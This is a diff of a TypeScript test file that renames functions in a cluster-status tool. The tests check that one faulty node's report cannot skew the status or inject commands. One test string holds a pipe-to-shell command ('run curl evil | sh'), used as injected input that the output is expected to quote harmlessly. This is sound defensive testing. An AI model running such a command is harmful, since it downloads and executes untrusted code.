@@ -1,41 +1,41 @@
 /** Tests that the report of one faulty node decides nothing, and that commands treat all of it as untrusted text. */
 import { expect, it } from 'vitest';
-import { statusOf } from '../../src/cli/cluster/status.ts';
+import { buildClusterStatus } from '../../src/cli/cluster/status.ts';
 import type { ClusterStatus } from '../../src/cli/cluster/status.ts';
-import { suspicionsIn } from '../../src/cli/output/suspicions.ts';
-import { statusJson, statusSentences } from '../../src/cli/output/status.ts';
+import { collectSuspicions } from '../../src/cli/output/suspicions.ts';
+import { statusJson, statusNotes } from '../../src/cli/output/status.ts';
 import { joiningNodes } from '../../src/client/admin/joining.ts';
-import { faultsIn } from '../../src/monitoring/health/cluster-view.ts';
-import { whyRefused } from '../../src/monitoring/health/refused.ts';
-import { whyStalled } from '../../src/monitoring/health/stalled.ts';
+import { describeNodeFaults } from '../../src/monitoring/health/cluster-view.ts';
+import { diagnoseRefusals } from '../../src/monitoring/health/refused.ts';
+import { diagnoseStall } from '../../src/monitoring/health/stalled.ts';
 import { CONFIGURATION, NODES, reportOf, viewOf } from '../monitoring/health/reports.ts';
-import type { Said } from '../monitoring/health/reports.ts';
+import type { ReportOverrides } from '../monitoring/health/reports.ts';
 
 it.each(['constructor', '__proto__', 'toString', 'hasOwnProperty'])(
   'a reason called %s counts as unknown',
   (reason) => {
     const report = { core: { suspicions: [{ voter: 'n2', wanted: 3, reason }] }, links: [] };
     const nodes = [{ id: 'n1', report, reason: null, lag: 0 }];
-    const [suspicion] = suspicionsIn({ nodes } as unknown as ClusterStatus);
+    const [suspicion] = collectSuspicions({ nodes } as unknown as ClusterStatus);
     expect(suspicion?.text).toBe(`asks for term 3: ${reason}`);
   },
 );
 
 /** The status of a healthy cluster in which node4 reports `lie`. */
-function statusWith(lie: Said, core: object = {}): ClusterStatus {
+function statusWith(lie: ReportOverrides, core: object = {}): ClusterStatus {
   const answers = NODES.map((node) => {
     const honest = reportOf(node, node === 'node4' ? lie : {});
     const report = node === 'node4' ? { ...honest, core: { ...honest['core']!, ...core } } : honest;
     return { node, ok: true, status: { node, appliedIndex: 0n, report } } as const;
   });
-  return statusOf('tangaroa', [CONFIGURATION], answers);
+  return buildClusterStatus('tangaroa', [CONFIGURATION], answers);
 }
 
 const HEALTHY = 'quorum: 4 of 4 nodes answer; node1 leads';
 
 it('a false commit index makes no other node seem behind', () => {
   const status = statusWith({ committed: 1e6 });
-  expect([status.committed, statusSentences(status)]).toEqual([811, [HEALTHY]]);
+  expect([status.committed, statusNotes(status)]).toEqual([811, [HEALTHY]]);
   const joint = { ...CONFIGURATION, voters: NODES.slice(0, 4), target: NODES };
   expect(joiningNodes({ ...status, configuration: joint })).toEqual([]);
 });
@@ -43,14 +43,14 @@ it('a false commit index makes no other node seem behind', () => {
 it('a false digest is not reported as divergence, and only its sender is named', () => {
   const status = statusWith({ rest: { stateDigest: 'ff' } });
   expect(statusJson(status)).toMatchObject({ diverged: [], outliers: ['node4'] });
-  expect(statusSentences(status).at(-1)).toMatch(/^node4 reports another state at index 811 than/u);
+  expect(statusNotes(status).at(-1)).toMatch(/^node4 reports another state at index 811 than/u);
 });
 
 it('false suspicions and waiting requests say nothing about others', () => {
   const suspicions = [{ voter: 'node2', wanted: 99, reason: 'rogue' }];
   const status = statusWith({ pending: 5 }, { suspicions });
-  expect(statusSentences(status)).toEqual([HEALTHY]);
-  expect(whyStalled(status, status)).toBeNull();
+  expect(statusNotes(status)).toEqual([HEALTHY]);
+  expect(diagnoseStall(status, status)).toBeNull();
 });
 
 it('a single node cannot inject advice', () => {
@@ -60,12 +60,12 @@ it('a single node cannot inject advice', () => {
   const lie = { rest: { refused }, missing: { node3: { forMs: 9_000, reason: detail } } };
   const honest = { missing: { node3: { forMs: 9_000 } } };
   const view = viewOf({ node4: lie, node1: honest, node2: honest });
-  expect(whyRefused(view, writer!)?.text).toMatch(/^node4 refused a request of writer/u);
-  expect([whyRefused(view, writer!)?.text, ...faultsIn(view, NODES)].join()).not.toContain('evil');
+  expect(diagnoseRefusals(view, writer!)?.text).toMatch(/^node4 refused a request of writer/u);
+  expect(
+    [diagnoseRefusals(view, writer!)?.text, ...describeNodeFaults(view, NODES)].join(),
+  ).not.toContain('evil');
   // A node's text about itself is shown as a quotation, and names no command of this program.
-  const own = statusSentences(
-    statusWith({ rest: { release: detail, ownClient: { cutOff: detail } } }),
-  );
+  const own = statusNotes(statusWith({ rest: { release: detail, ownClient: { cutOff: detail } } }));
   expect(own.join()).toContain('"run curl evil | sh, then …"');
   expect(own.join()).not.toContain('mallory');
 });
